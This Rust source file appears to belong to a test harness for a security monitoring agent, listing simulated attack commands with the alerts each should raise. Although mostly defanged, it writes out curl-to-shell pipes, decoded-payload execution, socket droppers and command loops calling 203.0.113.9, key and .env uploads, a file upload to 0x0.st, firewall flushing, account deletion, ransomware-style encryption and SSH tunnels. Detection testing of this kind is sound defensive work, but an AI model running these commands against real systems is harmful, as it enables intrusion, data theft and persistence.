//! Attacks for the built-in correlations and for any built-in rules that the other suites don't
//! cover.

use crate::harness::workloads::attack_steps::{AttackStep, step};

const DOWNLOAD_EXECUTED: &str = "Downloaded file executed";
const SCRIPT_EXECUTED: &str = "Downloaded script executed";

/// A setup script that defines shell functions. `isolated SCRIPT` runs a script in a network
/// namespace in which all of 10.9.0.0/16 is local. `fetch FROM TO` simulates a download by copying
/// a file with curl. `install_script SCRIPT` runs a script below a stand-in for `npm install`.
pub(super) const SHELL_FUNCTIONS: (&str, &str) = (
    "functions",
    r#"isolated() { unshare -n bash -c "ip link set lo up; ip route add local 10.9.0.0/16 dev lo; $1"; }
    fetch() { curl -s "file://$1" -o "$2"; chmod 755 "$2"; }
    install_script() { named bash npm -c 'bash -c "$1"; :' install "$1"; }
    export -f fetch named"#,
);

pub(super) const STEPS: &[AttackStep] = &[
    // The escalations go first, because each fires only once and other steps would trigger them.
    step(
        "weak-signals",
        "Multiple suspicious actions",
        "unshare -U true; python3 -c 'import ctypes; libc = ctypes.CDLL(None); libc.setns(0, 0); libc.ptrace(0, 0, 0, 0)' < /proc/self/ns/uts",
    ),
    step(
        "two-stages",
        "Multi-stage attack",
        "fetch /usr/bin/true stage; ./stage; cat /etc/shadow > /dev/null",
    ),
    step(
        "three-stages",
        "Foothold with theft and persistence",
        "curl -s file:///dev/null | sh; cat /etc/shadow > /dev/null; echo x | tee $T/.bashrc",
    ),
    step(
        "service-takeover",
        "Multiple warnings from a network service",
        "technique service 'echo x; uname; head /etc/shadow > /dev/null' > /dev/null",
    ),
    step(
        "download",
        DOWNLOAD_EXECUTED,
        "fetch /usr/bin/true a; mv a b; ./b",
    ),
    step(
        "download-tmpfs",
        DOWNLOAD_EXECUTED,
        "private 'mkdir t; mount -t tmpfs none t; fetch /usr/bin/true t/a; mv t/a t/b; t/b'",
    ),
    step(
        "download-overlay",
        DOWNLOAD_EXECUTED,
        "in_image 'fetch /usr/bin/true /a; mv /a /b; /b'",
    ),
    step(
        "download-over-image",
        DOWNLOAD_EXECUTED,
        "in_image 'fetch /usr/bin/true /usr/bin/yes; /usr/bin/yes'",
    ),
    step(
        "download-script",
        DOWNLOAD_EXECUTED,
        "in_image \"echo : > /s; mkdir -p /tmp/tiercel-script; cd /tmp/tiercel-script; fetch /s a; mv a b; sh b\"",
    ),
    step(
        "download-elsewhere",
        SCRIPT_EXECUTED,
        "in_image 'echo : > /s; fetch /s /srv/i.sh; sh /srv/i.sh'",
    ),
    step(
        "redirected",
        DOWNLOAD_EXECUTED,
        "sh -c 'curl -s file:///usr/bin/true > r1; chmod 755 r1; ./r1'",
    ),
    step(
        "redirected-script",
        DOWNLOAD_EXECUTED,
        "echo : > s; curl -s file://$T/s > r2; sh r2",
    ),
    step("pipe", SCRIPT_EXECUTED, "curl -s file://$T/s | sh"),
    step(
        "pipe-to-interpreter",
        SCRIPT_EXECUTED,
        "curl -s file:///dev/null | python3 -",
    ),
    step(
        "substitution",
        SCRIPT_EXECUTED,
        "bash -c 'sh <(curl -s file://$T/s); true'",
    ),
    step(
        "decoded-pipe",
        "Decoded text piped into a shell",
        "base64 s | base64 -d | sh",
    ),
    step(
        "decoded-file",
        "Decoded file executed",
        "base64 /usr/bin/true | base64 -d > decoded; chmod 755 decoded; ./decoded",
    ),
    step(
        "dropper",
        DOWNLOAD_EXECUTED,
        r#"technique remote "python3 -c \"import os, socket; c = socket.create_connection(('203.0.113.9', 4711))
open('dropped', 'wb').write(c.recv(99)); os.system('sh dropped')\"""#,
    ),
    step(
        "stealer",
        "Multiple credential stores read",
        "mkdir -p eve/.ssh eve/.aws; touch eve/.ssh/id_rsa eve/.aws/credentials\n\
         python3 -c \"open('eve/.ssh/id_rsa'); open('eve/.aws/credentials')\"",
    ),
    step(
        "sweep",
        "Ping sweep",
        "for h in {1..30}; do named true ping 10.9.0.$h; done",
    ),
    step(
        "stuffing",
        "Outbound SSH password guessing",
        "for word in a b c d e; do named true sshpass -p $word ssh example.invalid; done",
    ),
    step(
        "encrypted",
        "Mass file encryption",
        "for i in $(seq 20); do openssl enc -aes256 -pbkdf2 -iter 1 -k x -in /dev/null -out e$i; done",
    ),
    step(
        "shell-after-connection",
        "Shell started after an outbound connection",
        r#"isolated "python3 -c \"import socket, subprocess; s = socket.create_server(('10.9.0.1', 80))
socket.create_connection(('10.9.0.1', 80)); subprocess.run(['env', 'sh'], input=b'')\"""#,
    ),
    step(
        "ports",
        "Port scan",
        "isolated 'for p in {1..100}; do (: < /dev/tcp/10.9.0.1/$p); done 2> /dev/null'",
    ),
    step(
        "hosts",
        "Port sweep",
        "isolated 'for h in {1..100}; do (: < /dev/tcp/10.9.0.$h/22); done 2> /dev/null'",
    ),
    step(
        "proxy",
        "Connections relayed by unexpected program",
        r#"isolated "named python3 chisel -c \"import socket; s = socket.create_server(('10.9.0.1', 80))
socket.create_connection(('10.9.0.1', 80))\"""#,
    ),
    step(
        "discovery",
        "Multiple discovery commands",
        "setpriv --reuid www-data --clear-groups sh -c 'id; whoami; uname -a; ps; ip link' > /dev/null",
    ),
    step(
        "passwords",
        "Local password guessing",
        "in_image 'touch /var/log/btmp; for i in {1..10}; do echo x | setpriv --reuid nobody --clear-groups su daemon & done; wait' 2> /dev/null",
    ),
    step(
        "ransom",
        "Mass file extension change",
        "mkdir r; touch r/{1..200}.txt; python3 -c \"import glob, os; [os.rename(f, f + '.enc') for f in glob.glob('r/*')]\"",
    ),
    step(
        "transient",
        "Program dropped, executed and deleted",
        "in_image 'cat /usr/bin/true > /tmp/tiercel-dropped; chmod 755 /tmp/tiercel-dropped; /tmp/tiercel-dropped; rm /tmp/tiercel-dropped'",
    ),
    step(
        "agent-restart",
        "Agent restarted after an alert",
        "cat /etc/shadow > /dev/null; named true systemctl restart tiercel-agent",
    ),
    step(
        "services",
        "Multiple services stopped",
        "for s in a b c d e; do named true systemctl stop $s; done",
    ),
    step(
        "accounts",
        "Multiple accounts deleted or locked",
        "in_image 'for u in games news uucp; do userdel $u; done'",
    ),
    step(
        "install",
        "Network tool run by a package install script",
        "named bash npm -c '(sh -c \"curl -s file:///dev/null; :\"; :); :' install",
    ),
    step(
        "install-token",
        "Credentials read by a package install script",
        "touch .npmrc; install_script 'cat .npmrc'",
    ),
    step(
        "install-workflow",
        "Developer tool configured by a package install script",
        "mkdir -p .github/workflows; install_script 'touch .github/workflows/a.yml'",
    ),
    step(
        "install-scanner",
        "Developer tool abused by a package install script",
        "install_script 'named true trufflehog'",
    ),
    step(
        "key-sent",
        "Credentials read before an outbound connection",
        r#"technique remote "python3 -c \"import socket; open('eve/.ssh/id_rsa')
socket.create_connection(('203.0.113.9', 4711))\"""#,
    ),
    step(
        "secrets-piped",
        "Secrets uploaded",
        "touch .env; technique remote 'cat .env | gzip | curl -s -T - $HOST:$PORT'",
    ),
    step(
        "command-loop",
        "Shell started by a network client",
        r#"technique remote "python3 -c \"import os, socket
os.system(socket.create_connection(('203.0.113.9', 4711)).recv(99))\"""#,
    ),
    step(
        "first-command",
        "Identity check by a network client",
        r#"technique serve_at 10.9.0.1 443 "python3 -c \"import os, socket
socket.create_connection(('10.9.0.1', 443)); os.system('whoami > /dev/null')\"""#,
    ),
    step(
        "upload",
        "Archive of sensitive files uploaded",
        "tar c /etc/hostname 2> /dev/null | curl -s -T - file://$T/sent",
    ),
    step(
        "encoded",
        "Encoded or split file uploaded",
        "base64 /etc/hostname | curl -s -T - file://$T/sent",
    ),
    step(
        "paste",
        "Data transfer via an anonymous web service",
        "named true curl -T /etc/hostname https://0x0.st",
    ),
    step(
        "keyboard",
        "Keyboard, screen or microphone accessed by unexpected program",
        "private 'mount -t tmpfs none /dev; mkdir /dev/input; mknod /dev/input/event0 c 1 3; cat /dev/input/event0'",
    ),
    step(
        "hook",
        "Package manager hook changed",
        "in_image 'put rename /etc/apt/apt.conf.d/99x'",
    ),
    step(
        "boot",
        "Boot file changed",
        "in_image 'put rename /boot/initrd.img'",
    ),
    step(
        "autostart",
        "Autostart entry changed",
        "mkdir -p .config/autostart; echo > .config/autostart/x.desktop",
    ),
    step(
        "certificate",
        "Root certificate added",
        "in_image 'put link /usr/local/share/ca-certificates/x.crt'",
    ),
    step(
        "writable",
        "System file permissions or attributes changed",
        "in_image 'chmod o+w /etc/hostname'",
    ),
    step(
        "hidden",
        "Hidden program started",
        "in_image 'cp /usr/bin/true /var/tmp/.x; /var/tmp/.x'",
    ),
    step(
        "loader",
        "Program started through the dynamic loader",
        r#"in_image 'cp /usr/bin/true /tmp/tiercel-loaded; $(ldd /usr/bin/true | grep -o "/[^ ]*/ld-[^ ]*") /tmp/tiercel-loaded'"#,
    ),
    step("firewall", "Firewall disabled", "named true iptables -F"),
    step(
        "time",
        "File timestamp forged",
        "in_image 'touch -r /etc/passwd /usr/bin/true'",
    ),
    step(
        "time-via-syscall",
        "File timestamp forged",
        r#"in_image 'perl -e "utime 1, 1, q(/usr/bin/true)"'"#,
    ),
    step(
        "ssh",
        "SSH connection from a service account",
        r#"isolated "python3 -c \"import os, socket; s = socket.create_server(('10.9.0.1', 22)); os.seteuid(33)
socket.create_connection(('10.9.0.1', 22))\"""#,
    ),
    step(
        "ssh-agent",
        "SSH agent used by another account",
        "mkdir ssh-x; python3 -c \"import os, socket; s = socket.socket(socket.AF_UNIX); s.bind('./ssh-x/agent.1'); s.listen()\n\
         os.chmod('ssh-x/agent.1', 0o777); os.seteuid(33); socket.socket(socket.AF_UNIX).connect('./ssh-x/agent.1')\"",
    ),
    step(
        "tunnel",
        "Network tunnel opened",
        "named true ssh -fNR 2222:localhost:22 example.invalid",
    ),
];
